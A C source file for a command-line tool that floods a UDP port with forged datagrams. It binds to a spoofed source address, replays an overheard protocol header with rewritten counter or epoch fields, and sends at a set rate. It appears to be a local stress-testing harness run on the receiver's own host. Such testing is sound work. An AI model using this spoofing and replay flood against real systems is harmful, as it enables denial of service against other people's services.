/*
 * Sends forged datagrams as fast as asked: flood FROM TO PORT HEADER-IN-HEX MS RATE. Runs where TO lives, and
 * claims to be FROM: over loopback, cut up by the kernel, a datagram costs the sender next to nothing,
 * and the receiver all it ever would.
 * The header is one that was overheard; its counter, or the life it names, is made up anew each time.
 * Prints how many were sent.
 */
#define _GNU_SOURCE
#include <arpa/inet.h>
#include <netinet/in.h>
#include <netinet/udp.h>
#include <stdint.h>
#include <stdio.h>
#include <stdlib.h>
#include <string.h>
#include <sys/socket.h>
#include <time.h>

#ifndef UDP_SEGMENT
#define UDP_SEGMENT 103
#endif
#define BATCH 32
#define BYTES 200

static double now_ms(void) {
  struct timespec t;
  clock_gettime(CLOCK_MONOTONIC, &t);
  return t.tv_sec * 1e3 + t.tv_nsec / 1e6;
}

int main(int argc, char **argv) {
  if (argc != 7) return 64;
  struct sockaddr_in from = {.sin_family = AF_INET}, to = {.sin_family = AF_INET};
  inet_pton(AF_INET, argv[1], &from.sin_addr);
  inet_pton(AF_INET, argv[2], &to.sin_addr);
  to.sin_port = htons(atoi(argv[3]));
  double length = atof(argv[5]), rate = atof(argv[6]) / 1000;
  int s = socket(AF_INET, SOCK_DGRAM, 0), yes = 1, size = BYTES;
  if (s < 0 || setsockopt(s, SOL_IP, IP_TRANSPARENT, &yes, sizeof yes) ||
      setsockopt(s, SOL_UDP, UDP_SEGMENT, &size, sizeof size) ||
      bind(s, (void *)&from, sizeof from) || connect(s, (void *)&to, sizeof to)) {
    perror("flood");
    return 1;
  }
  static unsigned char data[BATCH][BYTES];
  memset(data, 7, sizeof data);
  for (int i = 0; i < BATCH; i++)
    for (int at = 0; argv[4][2 * at] != 0; at++) sscanf(argv[4] + 2 * at, "%2hhx", &data[i][at]);
  double began = now_ms();
  uint32_t count = 0;
  for (double now = began; now < began + length; now = now_ms()) {
    if (count > (now - began) * rate) {
      nanosleep(&(struct timespec){0, 100000}, 0);
      continue;
    }
    for (int i = 0; i < BATCH; i++) {
      uint32_t number = htonl(count + i + 1);
      /* Half name a counter to come, half another life. */
      memcpy(data[i] + (i % 2 ? 20 : 12), &number, 4);
    }
    if (send(s, data, sizeof data, 0) == sizeof data) count += BATCH;
  }
  printf("%u\n", count);
  return 0;
}
